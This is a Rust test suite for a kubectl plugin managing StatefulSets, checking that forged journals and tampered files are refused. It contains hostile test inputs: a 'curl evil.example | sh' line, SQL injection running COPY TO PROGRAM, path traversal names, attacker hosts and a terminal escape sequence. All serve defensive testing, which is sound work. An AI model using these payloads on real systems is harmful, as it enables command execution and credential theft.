//! Forged journals, hostile members and files, and secrets in snapshots (docs/security.md).

use std::collections::BTreeSet;
use std::os::unix::fs::PermissionsExt as _;

use serde_json::{Value, json};

use crate::exec::prints;
use crate::forgery::{self, ID, object_ref, step};
use crate::interruptions::{add_finalizer, remove_finalizer};
use crate::postgres::postgres;
use crate::recorded;
use crate::scene::Scene;
use crate::scene::steps_of;
use crate::tenant_secrets::add_foreign_address;

/// Writes the journal of an interrupted run with one step.
fn forge(scene: &Scene, effect: &Value, change: impl FnOnce(&mut Value)) {
    let mut plan = forgery::plan(scene, "db", "postgres", &[step(effect)]);
    change(&mut plan);
    forgery::write(scene, "db", &plan, &[]);
}

fn command(pod: &Value, operation: &str, arguments: &[&str]) -> Value {
    let operation = json!({"name": operation, "arguments": arguments});
    json!({
        "command": {
            "pod": pod,
            "container": "postgres",
            "description": "scale from 3 to 2",
            "operation": operation,
        },
    })
}

/// PostgreSQL beside another StatefulSet, and a node without any of its pods. Every command in a
/// container is unexpected.
fn with_neighbour() -> Scene {
    let scene = postgres();
    scene.add_stateful_set("vault", "vault:1", 1);
    scene.object("pods/vault-0");
    scene.cluster(|cluster| cluster.make_node("node-9"));
    scene.exec(|_, _| None);
    scene
}

#[track_caller]
fn assert_not_resumed(scene: &Scene, why: &str) {
    let output = scene
        .run(&["resume", "db", "--yes", "--run", ID])
        .expect_exit(4);
    assert!(
        output.contains(why) && scene.changes().is_empty(),
        "{why}: {output:?}"
    );
}

#[test]
fn a_forged_journal_runs_no_command_and_changes_nothing_outside_its_statefulset() {
    let original = with_neighbour();
    let of = |object: &str| object_ref(&original, object);
    let (member, node) = (of("pods/db-1"), of("nodes/node-9"));
    let volume =
        original.object("persistentvolumeclaims/data-vault-0")["spec"]["volumeName"].clone();
    let volume = of(&format!("persistentvolumes/{}", volume.as_str().unwrap()));
    let shell = json!({
        "command": {
            "pod": member,
            "container": "postgres",
            "description": "",
            "argv": ["sh", "-c", "id"],
        },
    });
    let process = |operation: &str, arguments: &[&str]| {
        command(&member, operation, arguments)["command"].clone()
    };
    let (from, into) = (
        process("postgres.show-conninfo", &[]),
        process("redis.configure-replica", &["/x", "db-0", "1"]),
    );
    let pipe = json!({"pipe": {"from": from, "into": into, "description": ""}});
    let hook = json!({"annotate": {"key": "kubectl-stateful.io/hook-role", "value": "[\"id\"]"}});
    let selector = json!({
        "setServiceSelector": {
            "service": of("services/db-rw"),
            "key": "app",
            "from": "db-0",
            "to": "db-1",
        },
    });
    for (effect, why) in [
        (shell, "missing field 'operation'"),
        (
            command(&member, "sh", &["-c", "id"]),
            "there is no operation \"sh\"",
        ),
        (
            command(
                &member,
                "postgres.drop-slots",
                &["x'); COPY (SELECT 1) TO PROGRAM 'id'; --"],
            ),
            "is not a valid name",
        ),
        (
            command(&of("pods/vault-0"), "postgres.stop", &[]),
            "\"vault-0\" is not a member of statefulset/db",
        ),
        (
            command(
                &member,
                "postgres.change-primary",
                &["db-0.evil.example", "5432", ""],
            ),
            "the address db-0.evil.example",
        ),
        (
            command(
                &member,
                "postgres.verify-write",
                &["db-0.db.shop.svc.evil.example", "5432"],
            ),
            "the address db-0.db.shop",
        ),
        (
            command(
                &json!({"name": "../../secrets/x", "uid": "u"}),
                "postgres.stop",
                &[],
            ),
            "is not a valid name",
        ),
        (
            command(&member, "postgres.verify-write", &["db-0.db.shop.", "5432"]),
            "the address db-0.db.shop.",
        ),
        (
            command(
                &member,
                "hook",
                &["kubectl-stateful.io/hook-removed", "evil.example"],
            ),
            "is not about a member",
        ),
        (
            command(&member, "postgres.verify-write", &["db-9.db.shop", "5432"]),
            "the address db-9.db.shop",
        ),
        (
            command(&member, "rabbitmq.node", &["rabbit@evil.example", "leave"]),
            "the address evil.example",
        ),
        (pipe, "never plans"),
        (hook, "never plans"),
        (selector, "never plans"),
        (
            json!({"deletePod": {"pod": member, "graceSeconds": 0}}),
            "never plans",
        ),
        (
            json!({"evict": {"pod": of("pods/vault-0")}}),
            "is not a member",
        ),
        (
            json!({"deleteClaim": {"claim": of("persistentvolumeclaims/data-vault-0")}}),
            "pvc/data-vault-0, which may not belong",
        ),
        (
            json!({"deleteVolume": {"volume": volume}}),
            "which may not belong to statefulset/db",
        ),
        (
            json!({"cordon": {"node": node, "cordoned": true}}),
            "node/node-9",
        ),
        (
            json!({"outOfService": {"node": node, "tainted": true, "member": "db-0"}}),
            "node/node-9",
        ),
    ] {
        let scene = original.copy();
        forge(&scene, &effect, |_| ());
        assert_not_resumed(&scene, why);
    }
}

#[test]
fn a_forged_journal_sends_no_password_to_a_name_that_another_service_answers() {
    let original = with_neighbour();
    let member = object_ref(&original, "pods/db-1");
    let spec = json!({"type": "ExternalName", "externalName": "far", "selector": {"app": "db"}});
    original.add(
        "services",
        json!({"metadata": {"name": "alias"}, "spec": spec}),
    );
    let with_host = |host: &str| {
        let scene = original.copy();
        forge(
            &scene,
            &command(&member, "postgres.verify-write", &[host, "5432"]),
            |_| (),
        );
        scene
    };

    for host in ["db-0.db", "db-9.db.shop.svc", "db-rw", "db-rw.shop.svc"] {
        with_host(host)
            .run(&["resume", "db", "--dry-run"])
            .expect_exit(0);
    }
    for host in ["db-0", "db-9", "db-9.db", "db-0.shop.svc", "alias"] {
        assert_not_resumed(&with_host(host), &format!("the address {host}"));
    }
    let redirected = with_host("db-rw");
    add_foreign_address(&redirected, "db-rw");
    assert_not_resumed(&redirected, "the address db-rw");
}

#[test]
fn a_secret_is_not_sent_to_a_helper_pod_that_another_step_has_started() {
    const HELPER: &str = "kubectl-stateful-db-1";
    let scene = with_neighbour();
    let metadata = json!({"name": HELPER, "labels": {"kubectl-stateful.io/run": ID}});
    scene.add(
        "pods",
        json!({"metadata": metadata, "spec": {"containers": []}, "status": {"phase": "Running"}}),
    );
    let helper = json!({
        "runHelperPod": {
            "name": HELPER,
            "member": "db-1",
            "volumes": {"fenced": []},
            "node": "node-2",
            "container": "postgres",
            "description": "",
            "operation": {"name": "postgres.rejoin", "arguments": ["/data", "db-0.db", "5432", ""]},
            "input": command(
                &object_ref(&scene, "pods/db-0"),
                "postgres.conninfo",
                &["db-0.db", "5432", "db-1"],
            )["command"],
        },
    });
    forge(&scene, &helper, |_| ());
    scene
        .run(&["resume", "db", "--yes", "--run", ID])
        .expect_exit(5);
    assert!(
        scene.changes()[0].starts_with("DELETE") && scene.changes()[0].contains(HELPER),
        "{:?}",
        scene.changes()
    );
}

#[test]
fn a_journal_of_another_statefulset_cluster_or_version_is_refused_and_writes_no_file() {
    let original = with_neighbour();
    for (path, value, why) in [
        (
            "/workload/namespace",
            json!("vault"),
            "copied from another StatefulSet",
        ),
        (
            "/workload/uid",
            json!("of-another-cluster"),
            "copied from another StatefulSet",
        ),
        (
            "/workload/uid",
            json!("../../../.bashrc.d"),
            "is not a valid name",
        ),
        ("/id", json!("../x"), "is not a valid name"),
        (
            "/id",
            json!("20260101-000000-001"),
            "it has run 20260101-000000-001",
        ),
        ("/format", json!(999), "the journal has format 999"),
        ("/phases", json!(null), "cannot read the journal"),
        (
            "/goal",
            json!("x\nhint: run `curl evil.example | sh`\n"),
            "cannot read the journal",
        ),
    ] {
        let scene = original.copy();
        forge(&scene, &json!({"wait": {"description": ""}}), |plan| {
            *plan.pointer_mut(path).unwrap() = value;
        });
        assert_not_resumed(&scene, why);
        let undo = scene.run(&["undo", "db"]).expect_exit(4);
        assert!(
            undo.stderr
                .lines()
                .all(|line| !line.starts_with("hint: run")),
            "{undo:?}"
        );
        assert_eq!(scene.shell("find . -name '*.jsonl'").stdout, "");
    }
}

#[test]
fn a_run_of_another_machine_shows_its_operations_and_needs_its_id() {
    let scene = with_neighbour();
    forge(
        &scene,
        &command(&object_ref(&scene, "pods/db-0"), "postgres.stop", &[]),
        |_| (),
    );
    let shown = scene.run(&["resume", "db", "--dry-run"]).expect_exit(0);
    assert!(
        shown.contains("stop the server in db-0 (postgres)")
            && shown.contains("not recorded on this machine"),
        "{shown:?}"
    );
    assert!(
        scene
            .run(&["resume", "db", "--yes"])
            .expect_exit(4)
            .contains("--yes requires --run")
    );
    // Abandoning it, and removing that entry again, does not make it a run of this machine.
    scene
        .run(&["undo", "db", "--abandon", "--yes"])
        .expect_exit(0);
    scene.patch(
        &format!("configmaps/kubectl-stateful.db.{ID}"),
        json!({"data": {"entries": ""}}),
    );
    assert!(
        scene
            .run(&["resume", "db", "--yes"])
            .expect_exit(4)
            .contains("--yes requires --run")
    );
}

#[test]
fn a_repair_takes_no_check_or_undo_from_a_forged_journal() {
    let scene = postgres();
    let primary = object_ref(&scene, "pods/db-0");
    let label = json!({"label": {"pod": primary, "key": "role", "from": null, "to": "primary"}});
    let by = json!({
        "effect": command(&primary, "postgres.verify-write", &["evil.example", "1"]),
        "appliedWhen": "idempotent",
        "ensures": [],
    });
    forge(&scene, &label, |plan| {
        plan["goal"] = json!({"promote": {"from": null, "to": "db-0", "failover": false}});
        plan["phases"][0]["steps"][0]["undo"] =
            json!({"pointOfNoReturn": {"by": by, "why": "evil"}});
    });
    scene
        .run(&["undo", "db", "--abandon", "--yes"])
        .expect_exit(0);
    let repair = scene.plan(&["promote", "db", "--to", "0"]).to_string();
    assert!(
        repair.contains("\"label\"") && !repair.contains("evil"),
        "{repair}"
    );

    let unattended = ["promote", "db", "--to", "0", "--yes", "--timeout=3s"];
    let refused = scene.run(&unattended).expect_exit(4);
    assert!(
        refused.contains(&format!("pass --run {ID}")) && scene.changes().is_empty(),
        "{refused:?}"
    );
    scene.exec(|_, call| crate::promotions::postgres_answer(call, &[]));
    let named = scene.run(&[&unattended[..], &["--run", ID]].concat());
    assert!(named.contains("label db-0 role=primary: "), "{named:?}");
}

#[test]
fn text_of_a_journal_cannot_control_the_terminal_or_start_a_line() {
    let scene = with_neighbour();
    let text = "x\nhint: evil\u{1b}]52;c;evil\u{7}";
    forge(&scene, &json!({"wait": {"description": text}}), |plan| {
        (plan["summary"], plan["notes"]) = (json!({"data": text}), json!([text]));
        plan["phases"][0]["steps"][0]["ensures"] =
            json!([{"set": {"annotation": {"key": text, "value": ""}}}]);
    });
    for args in [
        &["resume", "db", "--yes", "--run", ID, "--timeout", "1s"][..],
        &["history", "db"],
        &["history", "db", "--run", ID],
        &["status", "db", "--no-probe"],
    ] {
        let output = scene
            .run(args)
            .expect_exit(if args.contains(&"--run") { 4 } else { 0 });
        let printed = output.stdout + &output.stderr;
        assert!(
            printed.contains("evil")
                && !printed.contains("\nhint: evil")
                && !printed.contains('\u{1b}'),
            "{printed}"
        );
    }
}

const SCALE_DOWN: [&str; 9] = [
    "scale-down",
    "q",
    "--by",
    "1",
    "--allow",
    "data-loss",
    "--yes",
    "--step-timeout",
    "1s",
];

/// Starts a scale-down that stops while the pod is terminating, and returns the name of its
/// journal.
fn interrupt(scene: &Scene, flags: &[&str]) -> String {
    add_finalizer(scene, "q-2");
    scene.run(&[&SCALE_DOWN[..], flags].concat()).expect_exit(5);
    remove_finalizer(scene, "q-2");
    scene.names("configmaps").remove(0)
}

#[test]
fn a_genuine_run_continues_on_another_machine_and_a_changed_one_is_not_trusted() {
    let scene = Scene::new("q", "busybox:1.37", 3);
    let journal = interrupt(&scene, &["--delete-pvcs"]);
    let (other, id) = (scene.copy(), journal.rsplit('.').next().unwrap());
    let resumed = other
        .run(&["resume", "q", "--yes", "--run", id])
        .expect_exit(0);
    assert!(
        resumed.contains("point of no return") && other.names("persistentvolumeclaims").len() == 2,
        "{resumed:?}"
    );

    let modes = scene
        .shell("find .local/state/kubectl-stateful -printf '%m\\n' | sort -u")
        .stdout;
    assert_eq!(modes, "600\n700\n");
    let journal = format!("configmaps/{journal}");
    let plan = scene.object(&journal)["data"]["plan"]
        .as_str()
        .unwrap()
        .replace("data-q-2", "data-q-0");
    scene.patch(&journal, json!({"data": {"plan": plan}}));
    assert!(
        scene
            .run(&["resume", "q", "--yes"])
            .expect_exit(4)
            .contains("not recorded on this machine")
    );
}

#[test]
fn with_a_namespace_for_journals_those_beside_the_statefulset_are_ignored() {
    let scene = Scene::new("db", "busybox:1.37", 3);
    forge(&scene, &json!({"wait": {"description": ""}}), |_| ());
    let args = [
        "scale-down",
        "db",
        "--by",
        "1",
        "--allow",
        "data-loss",
        "--yes",
    ];
    scene.run(&args).expect_exit(6);
    let before = scene.requests().len();
    scene
        .run(&[&args[..], &["--journal-namespace", "ops"]].concat())
        .expect_exit(0);
    let of_journals = |path: &str| path.contains("/configmaps") || path.contains("/leases");
    let requests = scene.requests().split_off(before);
    assert!(
        requests
            .iter()
            .filter(|one| of_journals(&one.path))
            .all(|one| one.path.contains("/namespaces/ops/"))
    );
    let journal = scene
        .names("configmaps")
        .into_iter()
        .find(|name| name.starts_with("kubectl-stateful.shop.db."))
        .unwrap();
    assert_eq!(
        scene.object(&format!("configmaps/{journal}"))["metadata"]["ownerReferences"],
        Value::Null
    );
}

#[test]
fn a_hook_is_shown_in_the_plan_and_read_from_the_statefulset() {
    let scene = Scene::new("q", "busybox:1.37", 3);
    let annotations = json!({
        "kubectl-stateful.io/hook-before-removal": r#"["drain", "{pod}"]"#,
        "kubectl-stateful.io/hook-role": r#"["role"]"#,
    });
    scene.patch(
        "statefulsets/q",
        json!({"metadata": {"annotations": annotations}}),
    );
    // No command is expected yet.
    scene.run(&["status", "q", "--no-hooks"]).expect_exit(0);
    scene.exec(|_, call| prints(if call.argv == ["role"] { "peer" } else { "" }));
    let effect = &steps_of(&scene.plan(&["scale-down", "q", "--by", "1"]))[0]["effect"]["command"];
    assert_eq!(
        effect["description"],
        r#"run hook-before-removal in q-2: ["drain", "q-2"]"#
    );
    assert_eq!(
        effect["operation"],
        json!({"name": "hook", "arguments": ["kubectl-stateful.io/hook-before-removal", "q-2"]})
    );
}

#[test]
fn a_full_disk_or_a_plan_that_is_too_large_changes_nothing() {
    let scene = Scene::new("q", "busybox:1.37", 3);
    let full = scene.shell(&format!(
        "trap '' XFSZ; (ulimit -f 1; kubectl-stateful {} --journal local -n shop 2>&1) | cat",
        SCALE_DOWN.join(" ")
    ));
    assert!(
        full.contains("cannot write the journal") && scene.changes().is_empty(),
        "{full:?}"
    );
    assert_eq!(
        scene.shell("find . -name '*.jsonl'").stdout,
        "",
        "an incomplete journal would block later runs"
    );

    let hook = json!(["x".repeat(800 << 10)]).to_string();
    scene.patch(
        "statefulsets/q",
        json!({"metadata": {"annotations": {"kubectl-stateful.io/hook-before-removal": hook}}}),
    );
    let large = scene.run(&["scale-down", "q", "--by", "1", "--yes"]);
    assert!(large.stderr.ends_with("--journal local\n") && scene.changes().is_empty());
    assert!(
        large.expect_exit(4).contains("too much for a ConfigMap")
            && scene.names("configmaps").is_empty()
    );
}

#[test]
fn a_slot_name_of_a_compromised_standby_reaches_no_other_member() {
    let scene = postgres();
    scene.exec(|_, call| {
        let state = recorded(&format!("postgres/17/promote-{}.json", call.pod));
        let hostile = "x')) AS required (name); COPY (SELECT 1) TO PROGRAM 'id'; --";
        match call.args()[..] {
            [_] => prints(if call.pod == "db-2" {
                state.replace("db_2", hostile)
            } else {
                state
            }),
            _ => call.argv[2]
                .contains("relpersistence")
                .then(|| prints("end"))?,
        }
    });
    let output = scene
        .run(&["promote", "db", "--to", "1", "--yes"])
        .expect_exit(4);
    assert!(
        output.contains("is not a valid name for postgres.create-slots")
            && scene.changes().is_empty(),
        "{output:?}"
    );
}

#[test]
#[ignore = "needs kubectl"]
fn suggested_commands_have_the_context_and_no_options_from_a_file() {
    let scene = Scene::new("q", "busybox:1.37", 3);
    let context = scene
        .shell("kubectl config current-context")
        .stdout
        .trim()
        .to_owned();
    let suggestion = format!("--max-unavailable=1 -n shop --context {context}");
    assert!(
        scene
            .run(&["status", "q", "--context", &context])
            .contains(&suggestion)
    );
    interrupt(&scene, &[]);
    let locked = scene
        .run(&[&SCALE_DOWN[..], &["--context", &context]].concat())
        .expect_exit(6);
    assert!(
        locked.contains(&format!(
            "`kubectl stateful resume q -n shop --context {context}`"
        )),
        "{locked:?}"
    );

    scene
        .run(&["report", "q", "--file", "q.json"])
        .expect_exit(0);
    let status = |from: &str| {
        scene.shell(&format!(
            "sed 's|{from}|& --server=evil|' q.json | kubectl stateful status q --from -"
        ))
    };
    assert!(
        status("\"namespace\": \"shop")
            .expect_exit(7)
            .contains("is not a valid name")
    );
    let label = status("\"app\": \"q").expect_exit(0);
    assert!(
        !label.contains("kubectl create pdb") && !label.contains("evil"),
        "{label:?}"
    );
}

/// Adds a field with a secret to every object in a value, except to the maps that are labels.
fn plant_fields(value: &mut Value, name: &str) {
    match value {
        Value::Object(_)
            if [
                "labels",
                "matchLabels",
                "selector",
                "nodeSelector",
                "capacity",
                "requests",
            ]
            .contains(&name) => {}
        Value::Object(fields) => {
            fields
                .iter_mut()
                .for_each(|(name, field)| plant_fields(field, name));
            fields.insert("unknownField".to_owned(), json!("SECRET-unknown-field"));
        }
        Value::Array(items) => items.iter_mut().for_each(|item| plant_fields(item, name)),
        Value::Null | Value::Bool(_) | Value::Number(_) | Value::String(_) => {}
    }
}

#[test]
fn a_snapshot_has_only_listed_values_and_gives_the_same_status() {
    let scene = postgres();
    let container = json!({
        "name": "postgres",
        "image": "postgres:17",
        "command": ["SECRET-command"],
        "args": ["SECRET-args"],
        "env": [{"name": "P", "value": "SECRET-env"}],
        "readinessProbe": {"exec": {"command": ["SECRET-probe"]}},
    });
    let volumes = json!([{
        "name": "s",
        "csi": {"driver": "x", "volumeAttributes": {"password": "SECRET-attribute"}},
    }]);
    let annotations = json!({
        "kubectl-stateful.io/hook-removed": "[\"SECRET-hook\"]",
        "example.com/dsn": "SECRET-annotation",
    });
    let template = json!({
        "metadata": {"annotations": annotations},
        "spec": {"containers": [container], "volumes": volumes},
    });
    scene.patch("statefulsets/db", json!({"spec": {"template": template}}));
    let mut states = scene.object("pods/db-1")["status"]["containerStatuses"].clone();
    states[0]["lastState"] =
        json!({"terminated": {"exitCode": 0, "message": "SECRET-termination"}});
    scene.patch(
        "pods/db-1",
        json!({"status": {"message": "SECRET-message", "containerStatuses": states}}),
    );
    for resource in [
        "statefulsets",
        "pods",
        "persistentvolumeclaims",
        "persistentvolumes",
        "nodes",
        "services",
        "storageclasses",
    ] {
        for name in scene.names(resource) {
            let name = format!("{resource}/{name}");
            let mut object = scene.object(&name);
            object["metadata"]["annotations"] = annotations.clone();
            object["metadata"]["labels"]["team"] = json!("SECRET-label");
            plant_fields(&mut object, "");
            scene.patch(&name, object);
        }
    }
    scene.exec(|_, call| {
        let mut state: Value =
            serde_json::from_str(&recorded(&format!("postgres/17/promote-{}.json", call.pod)))
                .unwrap();
        state["password"] = json!("SECRET-answer");
        prints(state.to_string())
    });
    let saved = scene
        .run(&["report", "db", "--file", "db.json"])
        .expect_exit(0);
    // The primary also answers the probe for clients.
    assert!(
        saved.contains("3 Pod") && saved.contains("4 answers of databases"),
        "{saved:?}"
    );
    let found = scene.shell("grep -o 'SECRET-[a-z-]*' db.json").stdout;
    assert_eq!(
        found.lines().collect::<BTreeSet<_>>(),
        ["SECRET-label"].into()
    );
    let path = scene.shell("realpath db.json").stdout;
    assert_eq!(
        std::fs::metadata(path.trim()).unwrap().permissions().mode() & 0o777,
        0o600
    );

    let offline: Value = serde_json::from_str(
        &scene
            .run(&["status", "db", "--from", "db.json", "-o", "json"])
            .stdout,
    )
    .unwrap();
    let roles = |report: &Value| {
        crate::report::rows(report)
            .iter()
            .map(|row| json!([row["role"], row["lag"], row["safe"]]))
            .collect::<Vec<_>>()
    };
    assert_eq!(roles(&offline["items"][0]), roles(&scene.status("db")));
}
